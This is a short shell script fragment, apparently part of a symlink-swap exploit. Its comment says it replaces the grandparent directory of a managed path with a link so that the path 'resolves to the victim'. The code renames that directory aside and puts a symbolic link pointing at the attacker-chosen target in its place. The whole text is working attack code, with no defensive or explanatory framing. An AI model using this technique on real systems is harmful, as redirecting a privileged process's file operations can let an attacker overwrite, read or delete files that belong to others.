# Replaces the grandparent directory with a link, so that the managed path resolves to the victim.
up=${1%/*/*}
mv "$up" "$up.away"
ln -s "${2%/*/*}" "$up"
